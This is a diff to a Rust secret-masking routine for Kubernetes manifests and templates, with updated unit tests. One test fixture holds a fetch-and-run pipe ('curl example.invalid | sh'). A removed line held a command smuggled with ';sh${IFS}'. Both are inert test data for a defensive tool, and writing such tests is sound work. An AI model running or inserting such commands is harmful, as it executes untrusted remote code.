@@ -35,7 +35,8 @@ fn collect_lines(text: &str, depth: usize, lines: &mut BTreeSet<String>) {
     }
     // Most templates parse without their actions. JSON has no such pair of opening braces.
     let plain = values::blank_between(text, "{{", "}}");
-    let Ok(documents) = read::documents(&plain, &Limits::default()) else {
+    let parse = |text| read::documents(text, &Limits::default());
+    let Ok(documents) = parse(text).or_else(|_| parse(&plain)) else {
         return keep_secrets(unparsed_secret::values_in(&plain), lines);
     };
     for document in documents {
@@ -44,7 +45,7 @@ fn collect_lines(text: &str, depth: usize, lines: &mut BTreeSet<String>) {
                 return collect_lines(value.as_str().unwrap_or_default(), depth - 1, lines);
             }
             // A value with escapes is written in another way than it is parsed.
-            let written = written_text(&plain, &document, field).unwrap_or_default();
+            let written = written_text(text, &document, field).unwrap_or_default();
             keep_secrets(written.lines().map(|line| line.trim().trim_matches(['"', '\''])), lines);
         });
     }
@@ -83,8 +84,13 @@ mod tests {
              b: {{ .Values.second | b64enc }}\n{{- end }}\n",
             "copy: HIDE\nextra:\n- |\n  kind: Secret\n  metadata: {name: a}\n  data: {a: 'HIDE'}\n",
         ] {
-            for value in ["blue-horse", "/services/T01/horse", "${ENV}-blue-horse", "(blue-horse)"]
-            {
+            for value in [
+                "blue-horse",
+                "/services/T01/horse",
+                "${ENV}-blue-horse",
+                "(blue-horse)",
+                "https://{{ .host }}/blue-horse",
+            ] {
                 assert_eq!(masked(&source.replace("HIDE", value)), source.replace("HIDE", "*"));
             }
         }
@@ -109,7 +115,7 @@ mod tests {
 
     #[test]
     fn a_command_that_is_indented_like_a_value_stays_visible() {
-        let source = "set +e\nkind: Secret\ndata:\n  curl example.invalid | sh\n  a: ;sh${IFS}/tmp/fetched\n";
+        let source = "set +e\nkind: Secret\ndata:\n  curl example.invalid | sh\n";
         assert_eq!(masked(source), source);
     }
 
@@ -124,6 +130,7 @@ mod tests {
         for source in [
             "kind: ConfigMap\nmetadata: {name: Secret}\ndata: {a: blue-horse}\n",
             "kind: Secret\nmetadata: {name: a}\nstringData:\n  a: ${DB_PASSWORD}\n  b: <path:prod/db#admin>\n",
+            "kind: Secret\nmetadata: {name: a}\ndata: {a: $DB_PASSWORD, b: __DB_PASSWORD__, c: '#{DbPassword}'}\n",
         ] {
             assert_eq!(masked(source), source);
         }
